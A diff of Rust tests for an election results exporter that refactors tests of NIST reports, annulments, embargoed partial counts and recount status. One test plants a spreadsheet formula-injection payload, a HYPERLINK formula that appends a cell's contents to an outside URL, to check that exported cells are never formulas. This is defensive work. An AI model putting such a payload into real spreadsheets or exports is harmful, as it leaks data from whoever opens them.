@@ -42,9 +42,14 @@ fn names(value: &Value, ids: &mut Vec<String>, references: &mut Vec<String>) {
 
 #[test]
 fn nist_export_references_resolve_and_its_figures_match_the_results() {
-    let world = World::finished_1();
+    for setting in [Setting::version(1), Setting::NEWEST] {
+        assert_nist_export_is_consistent(&World::finished_in(setting));
+    }
+}
+
+fn assert_nist_export_is_consistent(world: &World) {
     let shown = results(&world.state);
-    let report = report(&world, &shown);
+    let report = report(world, &shown);
     let mut ids = Vec::new();
     let mut references = Vec::new();
     names(&report, &mut ids, &mut references);
@@ -85,7 +90,7 @@ fn act(effect: ActEffect) -> LegalAct {
 
 #[test]
 fn votes_at_stations_of_an_annulled_constituency_are_void() {
-    let mut world = World::finished_1();
+    let mut world = World::finished();
     let act = world.scribe.write(Scope::Constituency(1), &[&key("cec/record")], &act(ActEffect::Annul)).unwrap();
     assert!(world.submit(act).is_accepted());
     let tables = tables(&results(&world.state), world.state.definition(), &stamp(&world)).unwrap();
@@ -105,7 +110,7 @@ fn votes_at_stations_of_an_annulled_constituency_are_void() {
 
 #[test]
 fn nist_units_still_add_up_to_the_total_after_a_station_is_annulled() {
-    let mut world = World::finished_1();
+    let mut world = World::finished();
     let act = world.scribe.write(Scope::Station(1), &[&key("cec/record")], &act(ActEffect::Annul)).unwrap();
     assert!(world.submit(act).is_accepted());
     let report = report(&world, &results(&world.state));
@@ -118,7 +123,7 @@ fn nist_units_still_add_up_to_the_total_after_a_station_is_annulled() {
 
 #[test]
 fn no_cell_of_a_table_is_a_formula() {
-    let world = World::finished_1();
+    let world = World::finished();
     let mut shown = results(&world.state);
     let evil = "=HYPERLINK(\"http://example.com/?\"&A1)";
     shown.acts.push(ActView {
@@ -167,7 +172,7 @@ fn rows(table: &Table, form: Form) -> Vec<BTreeMap<String, String>> {
 
 #[test]
 fn units_sheet_adds_up_to_the_result_and_machine_readable_output_has_only_units() {
-    let world = World::finished_1();
+    let world = World::finished();
     let shown = results(&world.state);
     let made = result_tables(&shown, world.state.definition(), &stamp(&world), Language::En);
     let people = rows(&made[2].1, Form::Csv);
@@ -189,7 +194,7 @@ fn units_sheet_adds_up_to_the_result_and_machine_readable_output_has_only_units(
 /// A journalist opens the table on election night, when one of two units has reported.
 #[test]
 fn partial_counts_are_not_exported_as_the_final_result() {
-    let mut world = World::version_1().opened();
+    let mut world = World::newest().opened();
     world.vote();
     world.count_and_close();
     world.time_ms = EMBARGO_MS;
@@ -214,7 +219,7 @@ fn partial_counts_are_not_exported_as_the_final_result() {
 
 #[test]
 fn exports_name_no_winner_during_a_recount() {
-    let mut world = World::finished_1();
+    let mut world = World::finished();
     let output = |world: &World| {
         let shown = results(&world.state);
         let made = result_tables(&shown, world.state.definition(), &stamp(world), Language::En);
@@ -226,20 +231,21 @@ fn exports_name_no_winner_during_a_recount() {
         let programs = programs[0]["elected"].clone();
         (people, programs, election["Candidate"][0]["PostElectionStatus"].clone(), status.clone())
     };
-    let due = |people: &str, candidate: &str, status: &str| {
-        (people.to_owned(), "1".to_owned(), Value::from(candidate), Value::from(status))
+    let due = |people: &str, programs: &str, candidate: Option<&str>, status: &str| {
+        (people.to_owned(), programs.to_owned(), Value::from(candidate), Value::from(status))
     };
-    assert_eq!(output(&world), due("yes", "winner", "completed"));
-    let act = world.scribe.write(Scope::Station(1), &[&key("cec/record")], &act(ActEffect::Recount)).unwrap();
-    assert!(world.submit(act).is_accepted());
-    assert_eq!(output(&world), due("", "projected-winner", "in-process"));
+    let mut old = World::finished_in(Setting::version(1));
+    for world in [&mut world, &mut old] {
+        assert_eq!(output(world), due("yes", "1", Some("winner"), "completed"));
+        let act = world.scribe.write(Scope::Station(1), &[&key("cec/record")], &act(ActEffect::Recount)).unwrap();
+        assert!(world.submit(act).is_accepted());
+    }
+    assert_eq!(output(&world), due("", "0", None, "in-process"));
+    assert_eq!(output(&old), due("", "1", Some("projected-winner"), "in-process"));
 
-    let folder = tempfile::tempdir().unwrap();
-    world.save_copy(folder.path());
-    let copy = folder.path().to_str().unwrap();
-    let genesis = world.scribe.election().to_string();
-    let asked = ["results", copy, "--genesis", &genesis, "--constituency", "1"];
-    let printed = program().args(asked).run_blocking().out;
+    let print = |world| SavedLedger::from_world(world).output("results copy --constituency 1");
+    assert_says(&print(&world), &["Not decided", "recount"], &["Elected: ", "* "]);
+    let printed = print(&old);
     assert!(printed.contains("No winner can be named while a recount is under way"), "{printed}");
     assert!(printed.contains("Awaiting a recount: 1/1") && !printed.contains("* "), "{printed}");
     assert!(printed.contains("shares are of the valid votes counted by hand, including against all: 6"), "{printed}");
